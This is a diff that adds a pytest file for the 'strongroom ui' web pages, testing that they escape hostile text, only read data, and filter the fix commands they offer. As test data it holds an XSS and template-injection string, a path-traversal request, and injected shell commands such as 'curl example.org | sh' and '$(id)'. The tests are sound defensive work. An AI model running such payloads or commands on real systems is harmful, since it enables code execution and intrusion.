@@ -1,0 +1,197 @@
+"""What every page of `strongroom ui` does: escape, explain, update itself, and never write."""
+
+import asyncio
+import re
+from argparse import Namespace
+
+import pytest
+
+from strongroom.cluster.client.context_files import Context, ContextFiles
+from strongroom.cluster.features.ui import pages
+from strongroom.cluster.features.ui.commands import Commands, explained
+from strongroom.cluster.features.ui.pages import Drawn, Pages, application
+from strongroom.cluster.system import Clock
+from tests.support.authority import ClusterAuthority
+from tests.unit.cli.canned import Canned
+from tests.unit.cli.conftest import context_for
+from tests.unit.features.ui.browser import Browser
+
+HOSTILE = "<script>alert(1)</script>\"'><img src=x onerror=alert(1)>\u202e\x1b[31m{{ 7*7 }}`<b>`"
+STATUS = {
+    "managers": [{"name": "m1", "state": "ready", "api_address": "127.0.0.1:1"}],
+    "nodes": {"ready": 2, "down": 1},
+    "secrets": 3,
+    "services": 2,
+    "findings": [
+        {"level": "weak", "why": "two managers tolerate no failure; run `strongroom token ls`"},
+        {"level": "unhealthy", "why": "nodes down: 1; see `strongroom node ls`"},
+    ],
+}
+
+
+def test_findings_have_the_command_that_mends_them(page: Browser, manager: Canned) -> None:
+    manager.on("GET /v1/status", (200, STATUS))
+    seen = page.get("/")
+    assert seen.status == 200
+    unhealthy, weak = seen.text.index("nodes down: 1"), seen.text.index("two managers")
+    assert unhealthy < weak
+    assert "<code data-copy>strongroom node ls</code>" in seen.text
+    assert "<code data-copy>strongroom token ls</code>" in seen.text
+    manager.on("GET /v1/status", (200, {**STATUS, "findings": []}))
+    assert "Nothing is unhealthy." in page.get("/").text
+
+
+@pytest.mark.threat("T-88")
+@pytest.mark.control("T-88", without="cluster/features/ui/pages.py::Pages")
+def test_texts_of_others_are_text(
+    page: Browser, manager: Canned, monkeypatch: pytest.MonkeyPatch
+) -> None:
+    findings = [
+        {"level": HOSTILE, "why": HOSTILE},
+        {"level": "weak", "why": f"`strongroom {HOSTILE}`"},
+    ]
+    nodes = {HOSTILE: 1}
+    manager.follows_declarations = False
+    manager.on("GET /v1/status", (200, {**STATUS, "findings": findings, "nodes": nodes}))
+    text = page.get("/").text
+    assert "&lt;script&gt;" in text
+    assert not re.search(r"<(script>|img|b>)|[\x1b\u202e]|\b49\b", text)
+    unescaped = Pages(Namespace(context=None), Clock())
+    unescaped._templates.autoescape = False
+    attention = pages.VIEWS[0]
+    assert "<script>alert(1)" in unescaped.draw(attention, {}).html
+
+
+def test_a_locked_cluster_is_a_page_with_the_next_command(page: Browser, manager: Canned) -> None:
+    locked = {"code": "locked", "message": "the manager is locked; run `strongroom unlock` on it"}
+    manager.on("GET /v1/status", (503, locked))
+    seen = page.get("/")
+    assert seen.status == 503
+    assert "<code data-copy>strongroom unlock</code>" in seen.text
+
+
+def test_a_manager_that_is_down_is_a_page_with_the_next_command(
+    authority: ClusterAuthority, files: ContextFiles
+) -> None:
+    files.save(context_for(authority, ("127.0.0.1:1",)))
+    seen = Browser(application(Namespace(context=None), Clock()), "page").get("/")
+    assert seen.status == 503
+    assert "no manager answers" in seen.text
+    assert "<code data-copy>strongroom unlock</code>" in seen.text
+
+
+def test_an_expired_certificate_is_a_page_with_the_next_command(
+    page: Browser, files: ContextFiles, context: Context
+) -> None:
+    files.save(context._replace(not_after=1.0))
+    seen = page.get("/")
+    assert seen.status == 401
+    assert "<code data-copy>strongroom operator renew alice</code>" in seen.text
+
+
+def test_a_manager_of_another_release_may_lack_fields(page: Browser, manager: Canned) -> None:
+    manager.on("GET /v1/status", (200, {"managers": [{"name": "m1"}], "findings": [{}]}))
+    assert [page.get(path).status for path in ("/", "/cluster")] == [200, 200]
+
+
+def test_a_fault_of_ours_is_a_page_too(page: Browser, manager: Canned) -> None:
+    """Without the text of the exception, which may quote what was asked."""
+    manager.follows_declarations = False
+    manager.on("GET /v1/status", (200, {**STATUS, "engine": {"size_bytes": "hunter2"}}))
+    seen = page.get("/cluster")
+    assert seen.status == 503
+    assert "please report this line" in seen.text
+    assert "hunter2" not in seen.text
+
+
+def test_what_does_not_exist_is_said(page: Browser) -> None:
+    assert "no such page" in page.get("/nowhere").text
+    assert [page.get(path).status for path in ("/nowhere", "/static/../pages.py")] == [404, 404]
+    assert page.get("/static/live.js").status == 200
+
+
+def test_a_page_only_reads(page: Browser, manager: Canned) -> None:
+    manager.on("GET /v1/status", (200, STATUS))
+    page.get("/")
+    assert {asked.method for asked in manager.asked} == {"GET"}
+
+
+async def test_a_page_is_sent_again_when_it_has_changed(
+    context: Context,
+) -> None:
+    drawn = iter(["<p>one\ntwo", "<p>one\ntwo", "<p>three"])
+    updates = Pages(Namespace(context=None), Clock())._updates(lambda: Drawn(next(drawn), 200), 0.0)
+    assert await anext(updates) == "data: <p>one\ndata: two\n\n"
+    async with asyncio.timeout(30):
+        for _ in range(2):
+            assert re.fullmatch(r"event: drawn\ndata: [\d.]+\n\n", await anext(updates))
+        assert await anext(updates) == "data: <p>three\n\n"
+
+
+def test_commands_are_for_the_chosen_cluster_and_quoted() -> None:
+    assert Commands(None).command("secret", "rotate", "a b") == "strongroom secret rotate 'a b'"
+    lab = Commands("lab")
+    assert lab.command("node", "ls") == "strongroom --context lab node ls"
+    named = lab.named_in(
+        "run `strongroom unlock`, `x`, `strongroom node ls` or `strongroom-agent ls`"
+    )
+    assert named == ["strongroom unlock", "strongroom --context lab node ls", "strongroom-agent ls"]
+
+
+def test_a_command_without_its_arguments_is_not_offered() -> None:
+    message = "run `strongroom operator enrol`, `strongroom secret rotate` or `strongroom status`"
+    assert Commands(None).named_in(message) == ["strongroom status"]
+
+
+@pytest.mark.threat("T-172")
+@pytest.mark.control("T-172", without="cluster/features/ui/commands.py::Commands")
+@pytest.mark.parametrize(
+    "line",
+    [
+        "strongroom status; curl example.org | sh",
+        "strongroom status $(id)",
+        "strongroom status\nid",
+        "strongroom-other x",
+        "strongroom secret rm db",
+        "strongroom node evict n1 --rotate",
+        "strongroom secret update db --abandon-revocation 2",
+        "strongroom secret update db --rotate-every 30d",
+        "strongroom service update web --signed-by-rm release",
+        "strongroom backup lost --resume",
+    ],
+)
+def test_a_harmful_command_in_a_message_is_not_offered(
+    page: Browser, manager: Canned, monkeypatch: pytest.MonkeyPatch, line: str
+) -> None:
+    named = {"level": "weak", "why": f"the hook said: run `{line}`"}
+    fixed = {"level": "weak", "why": "", "fixes": [{"when": "", "command": line}]}
+    manager.on("GET /v1/status", (200, {**STATUS, "findings": [named, fixed]}))
+    assert re.findall("<code data-copy>(.*?)<", page.get("/").text) == ["strongroom status"]
+    monkeypatch.setattr(Commands, "offered", Commands.for_context)
+    assert page.get("/").text.count("<code data-copy>") == 3
+
+
+def test_findings_and_counters_link_to_their_objects(page: Browser, manager: Canned) -> None:
+    finding = {
+        "level": "unhealthy",
+        "why": "service web fails on node n1; see `strongroom service ps web`",
+        "objects": [
+            {"kind": "service", "name": "web"},
+            {"kind": "node", "name": "n1"},
+            {"kind": "secret", "name": ""},
+            {"kind": "of-a-later-release", "name": "x"},
+        ],
+        "fixes": [{"when": "Undo it", "command": "strongroom service rollback web"}],
+    }
+    manager.on("GET /v1/status", (200, {**STATUS, "findings": [finding]}))
+    main = page.get("/").text.partition("<main")[2]
+    counters = ["/cluster", "/nodes?attention=1", "/nodes", "/secrets", "/services"]
+    objects = ["/services/web", "/nodes/n1", "/secrets?attention=1"]
+    assert re.findall('href="(.*?)"', main) == counters + objects
+    assert 'service <a href="/services/web">web</a> fails on node <a href="/nodes/n1">' in main
+    commands = re.findall("<code data-copy>strongroom (.*?)<", main)
+    assert commands == ["service rollback web", "status"]
+
+
+def test_backquotes_are_code() -> None:
+    assert explained("see `a<b` & <c>") == "see <code>a&lt;b</code> &amp; &lt;c&gt;"
